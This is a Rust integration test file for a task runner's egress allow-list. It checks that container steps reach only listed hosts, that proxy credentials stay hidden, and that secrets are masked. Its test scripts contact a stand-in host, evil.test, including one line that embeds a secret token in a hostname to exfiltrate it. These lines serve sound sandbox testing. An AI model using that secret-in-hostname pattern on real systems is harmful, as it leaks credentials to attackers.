//! Tasks with a list of hosts, on Docker and on Tenon's own containers.

pub mod internet;
mod operators;

use std::net::TcpListener;

use serde_json::{Value, json};
use tenon_tests::containers::Mode;
use tenon_tests::{CommandOutput, Tenon};

use internet::Internet;

const LIST: &str = "tenon.dev/allowed-hosts";
const NOT_LISTED: &str = "not in tenon.dev/allowed-hosts";
/// Defines the command `get URL`, which prints the response or `refused`.
const GET: &str = "get() { wget -qO- \"$1\" 2>/dev/null || echo refused; }";

fn step(script: &str) -> Value {
    json!({"image": "busybox", "script": format!("#!/bin/sh\n{GET}\n{script}")})
}

fn task_run(annotations: &Value, spec: &Value) -> String {
    let metadata = json!({"generateName": "t-", "annotations": annotations});
    let spec = json!({"taskSpec": spec});
    json!({"apiVersion": "tekton.dev/v1", "kind": "TaskRun", "metadata": metadata, "spec": spec})
        .to_string()
}

fn with_list(hosts: &str, script: &str) -> String {
    task_run(&json!({LIST: hosts}), &json!({"steps": [step(script)]}))
}

fn task_end(output: &CommandOutput) -> Value {
    output.events().into_iter().find(|event| event["kind"] == "task-end").unwrap()
}

fn all_backends(internet: &Internet) -> impl Iterator<Item = Tenon> {
    let all = [Tenon::docker()].into_iter().chain(Mode::ALL.map(Tenon::containers_as));
    all.map(|tenon| internet.connect(tenon))
}

#[test]
fn root_in_a_step_reaches_only_the_listed_hosts() {
    let internet = Internet::start();
    let address = &internet.public_address;
    let script = format!(
        "get a.test; get x.sub.test; get evil.test; get a.test:8080; get {address}
         ls /sys/class/net | grep -c eth
         unset http_proxy; get a.test; get {address}; exit 1"
    );
    for tenon in all_backends(&internet) {
        let output =
            tenon.run(&with_list("a.test, *.sub.test", &script), &["-o", "json"]).expect(5);
        let log = output.log();
        assert_eq!(log[..2], ["hello from a.test", "hello from x.sub.test"]);
        assert_eq!(log[2..], ["refused", "refused", "refused", "0", "refused", "refused"]);
        let end = task_end(&output);
        assert_eq!(end["hosts"]["contacted"], json!(["a.test", "x.sub.test"]));
        assert_eq!(end["hosts"]["refused"][0], json!({"host": "evil.test", "message": NOT_LISTED}));
        let named = format!("refused hosts: evil.test, a.test:8080, {address} ({NOT_LISTED}); ");
        assert!(end["message"].as_str().unwrap().starts_with(&named), "{end}");
    }
    assert_eq!(internet.requests().len(), 2 * 4);
}

#[test]
fn on_docker_steps_and_sidecars_share_their_list_and_its_named_ports() {
    share_a_list(Tenon::docker());
}

#[test]
fn on_own_containers_steps_and_sidecars_share_their_list_and_its_named_ports() {
    share_a_list(Tenon::containers_as(Mode::SubordinateIds));
}

fn share_a_list(tenon: Tenon) {
    let internet = Internet::start();
    let tenon = internet.connect(tenon);
    let mut as_user = step("nc git.test 22; nc a.test 22 2>/dev/null || echo no name");
    as_user["securityContext"] = json!({"runAsUser": 1000});
    let annotations = json!({LIST: "a.test, git.test:22"});
    let steps = [step("nc git.test 22"), as_user, step("nc git.test 22")];
    let output = tenon.run(&task_run(&annotations, &json!({"steps": steps})), &["-o", "json"]);
    assert_eq!(output.expect(0).log(), ["SSH-2.0-test", "SSH-2.0-test", "no name", "SSH-2.0-test"]);

    let mut sidecar =
        step("{ get a.test; get evil.test; } > /tmp/index.html; exec httpd -f -p 8080 -h /tmp");
    sidecar["name"] = "web".into();
    sidecar["readinessProbe"] = json!({"httpGet": {"port": 8080}, "periodSeconds": 1});
    let steps = [step("get localhost:8080; nc git.test 22")];
    let spec = json!({"sidecars": [sidecar], "steps": steps});
    let output = tenon.run(&task_run(&annotations, &spec), &["-o", "json"]).expect(0);
    assert_eq!(output.log(), ["hello from a.test", "refused", "SSH-2.0-test"]);
}

#[test]
fn a_program_opens_tunnels_through_the_proxy_and_reaches_its_own_ports_directly() {
    let internet = Internet::start();
    let script = r#"#!/usr/bin/env python3
import http.client, http.server, os, threading, urllib.parse, urllib.request
proxy = urllib.parse.urlparse(os.environ["HTTPS_PROXY"])
for host in "a.test", "evil.test":
    connection = http.client.HTTPConnection(proxy.hostname, proxy.port)
    connection.set_tunnel(host, 443)
    try:
        connection.request("GET", "/")
        print(connection.getresponse().read().decode(), end="")
    except OSError as error:
        print(error)
server = http.server.HTTPServer(("127.0.0.1", 0), http.server.SimpleHTTPRequestHandler)
threading.Thread(target=server.handle_request).start()
print(urllib.request.urlopen(f"http://localhost:{server.server_port}").status, flush=True)
"#;
    let env = json!([{"name": "HTTPS_PROXY", "value": "http://unreachable.test:3128"}]);
    let spec = json!({"steps": [{"image": "python", "script": script, "env": env}]});
    let tenon = internet.connect(Tenon::docker());
    let log =
        tenon.run(&task_run(&json!({LIST: "a.test"}), &spec), &["-o", "json"]).expect(0).log();
    for line in ["hello from a.test:443", "Tunnel connection failed: 403 Forbidden", "200"] {
        assert!(log.iter().any(|printed| printed == line), "{line}: {log:?}");
    }
}

#[test]
fn private_addresses_and_ports_of_the_machine_need_the_permission_of_its_owner() {
    let internet = Internet::start();
    let tenon = internet.connect(Tenon::containers());
    let machine = TcpListener::bind("127.0.0.1:0").unwrap();
    let port = machine.local_addr().unwrap().port().to_string();
    std::thread::spawn(move || {
        for mut client in machine.incoming().flatten() {
            std::io::Write::write_all(&mut client, b"machine\n").unwrap();
        }
    });
    let hosts = format!("intranet.test, forge.test:{port}, host.tenon.internal:{port}");
    let script =
        format!("get intranet.test; nc forge.test {port}; nc host.tenon.internal {port}; true");
    let yaml = with_list(&hosts, &script);

    let output = tenon.run(&yaml, &["-o", "json"]).expect(0);
    assert_eq!(output.log(), ["refused"]);
    let refused = task_end(&output)["hosts"]["refused"].take();
    let advice = "a private address; allow it with --allow-address";
    assert_eq!((&refused[0]["message"], refused.as_array().unwrap().len()), (&json!(advice), 3));

    let allowed = ["-o", "json", "--allow-address", "0.0.0.0/0", "--allow-host-port", &port];
    assert_eq!(tenon.run(&yaml, &allowed).expect(0).log(), ["hello from intranet.test", "machine"]);
}

#[test]
fn connections_pass_through_the_proxy_of_the_machine_without_revealing_its_password() {
    let internet = Internet::start();
    let tenon = internet.connect(Tenon::containers());
    let tenon = tenon.with_env("HTTP_PROXY", "http://me:pa55word@proxy.test:80");
    let script = "get only-for-proxy.test; get evil.test; env | grep -c pa55word; true";
    let output = tenon.run(&with_list("only-for-proxy.test", script), &["-o", "json"]).expect(0);
    assert_eq!(output.log(), ["hello from only-for-proxy.test", "refused", "0"]);
    let [request] = &internet.requests()[..] else { panic!("{:?}", internet.requests()) };
    assert!(request.starts_with("GET http://only-for-proxy.test/ "), "{request}");
    assert!(request.contains("Proxy-Authorization: Basic bWU6cGE1NXdvcmQ="), "{request}");
}

/// Returns a PipelineRun whose tasks all run `script`: one without a list of its own, one with the
/// list `b.test, evil.test`, and a nested run whose task allows every host.
fn pipeline_run(annotations: &Value, script: &str) -> String {
    let task = |name: &str, annotations: Value| {
        let spec = json!({"metadata": {"annotations": annotations}, "steps": [step(script)]});
        json!({"name": name, "taskSpec": spec})
    };
    let inner = json!({"pipelineSpec": {"tasks": [task("inner", json!({LIST: "*"}))]}});
    let nested = json!({"apiVersion": "tenon.dev/v1", "kind": "Run", "spec": inner});
    let tasks = [
        task("plain", json!({})),
        task("narrow", json!({LIST: "b.test, evil.test"})),
        json!({"name": "nested", "taskSpec": nested}),
    ];
    let metadata = json!({"name": "p", "annotations": annotations});
    let spec = json!({"pipelineSpec": {"tasks": tasks}});
    json!({"apiVersion": "tekton.dev/v1", "kind": "PipelineRun", "metadata": metadata, "spec": spec})
        .to_string()
}

fn count_requests(internet: &Internet, host: &str) -> usize {
    let header = format!("\nhost: {host}");
    internet.requests().iter().filter(|request| request.to_lowercase().contains(&header)).count()
}

#[test]
fn tasks_nested_runs_reruns_and_shells_cannot_widen_the_list_of_their_run() {
    let internet = Internet::start();
    let tenon = internet.connect(Tenon::containers());
    let yaml =
        pipeline_run(&json!({LIST: "a.test b.test"}), "get a.test; get b.test; get evil.test");
    let counts = || ["a.test", "b.test", "evil.test"].map(|host| count_requests(&internet, host));
    let output = tenon.run(&yaml, &["-o", "json"]).expect(0);
    assert_eq!(counts(), [2, 3, 0]);

    let run = output.events()[0]["runId"].as_str().unwrap().to_owned();
    tenon.tenon(&["runs", "rerun", &run]).expect(0);
    assert_eq!(counts(), [4, 6, 0]);

    let script = format!("{GET}; get a.test; get b.test; get evil.test");
    let shell = tenon.tenon(&["shell", &run, "narrow", "--", "sh", "-c", &script]);
    assert_eq!(shell.expect(0).stdout, "refused\nhello from b.test\nrefused\n");
}

#[test]
fn a_recording_allows_every_host_and_prints_the_annotation() {
    let internet = Internet::start();
    let tenon = internet.connect(Tenon::containers());
    let yaml = with_list("a.test", "get b.test; get A.test:443; get x.sub.test:22; true");
    let printed = tenon.run(&yaml, &["--record-hosts"]).expect(0).stdout;
    let annotation = "  tenon.dev/allowed-hosts: |\n    a.test\n    b.test\n    x.sub.test:22\n";
    assert!(printed.contains("hello from b.test") && printed.ends_with(annotation), "{printed}");
}

#[test]
fn a_recording_says_where_the_hosts_of_a_nested_run_are() {
    let internet = Internet::start();
    let tenon = internet.connect(Tenon::containers());
    let output = tenon.run(&pipeline_run(&json!({}), "get b.test"), &["--record-hosts"]).expect(0);
    assert!(output.stdout.contains("`tenon runs show` prints them"), "{output:?}");
    let (_, rest) = output.stdout.split_once("continues: tenon logs ").unwrap();
    let shown = tenon.tenon(&["runs", "show", rest.split(' ').next().unwrap()]).expect(0).stdout;
    assert!(shown.contains("tenon.dev/allowed-hosts: |\n    b.test\n"), "{shown}");
}

#[test]
fn a_program_that_ignores_the_proxy_gets_a_hint() {
    let printed = Tenon::containers().run(&with_list("a.test", "nc a.test 22"), &[]).expect(5);
    assert!(printed.stdout.contains("hint: this task has no DNS"), "{printed:?}");
}

#[test]
fn a_secret_in_a_refused_name_is_masked_in_any_case() {
    let tenon = Tenon::containers();
    let mut leak = step("get $TOKEN.evil.test; get $(echo $TOKEN | tr A-Z a-z).b.test; exit 1");
    leak["env"] =
        json!([{"name": "TOKEN", "valueFrom": {"secretKeyRef": {"name": "s", "key": "k"}}}]);
    let secret = json!({"apiVersion": "v1", "kind": "Secret", "metadata": {"name": "s"}, "stringData": {"k": "MarkerValue42"}});
    let yaml =
        format!("{secret}\n---\n{}", task_run(&json!({LIST: "none"}), &json!({"steps": [leak]})));
    for format in ["json", "pretty"] {
        let printed = tenon.run(&yaml, &["-o", format]).expect(5).stdout;
        assert!(printed.contains("refused hosts: ***.evil.test, ***.b.test"), "{printed}");
        assert!(!printed.to_lowercase().contains("markervalue42"), "{printed}");
    }
}

#[test]
fn a_task_is_refused_if_its_list_cannot_be_enforced() {
    let message = |output: CommandOutput| task_end(&output)["message"].as_str().unwrap().to_owned();
    let yaml = with_list("a.test", "echo ran");
    let refusal = message(Tenon::host().run(&yaml, &["-o", "json"]));
    assert!(refusal.contains("needs `--backend containers`"), "{refusal}");

    let mut privileged = step("echo ran");
    privileged["securityContext"] = json!({"privileged": true});
    let yaml = task_run(&json!({LIST: "a.test"}), &json!({"steps": [privileged]}));
    let refusal = message(Tenon::docker().run(&yaml, &["-o", "json", "--allow-privileged"]));
    assert!(refusal.contains("could bypass tenon.dev/allowed-hosts"), "{refusal}");

    let delegated = Tenon::cluster("/dev/null").run(&yaml, &[]);
    assert!(delegated.code != 0 && delegated.stderr.contains("list of hosts"), "{delegated:?}");
}
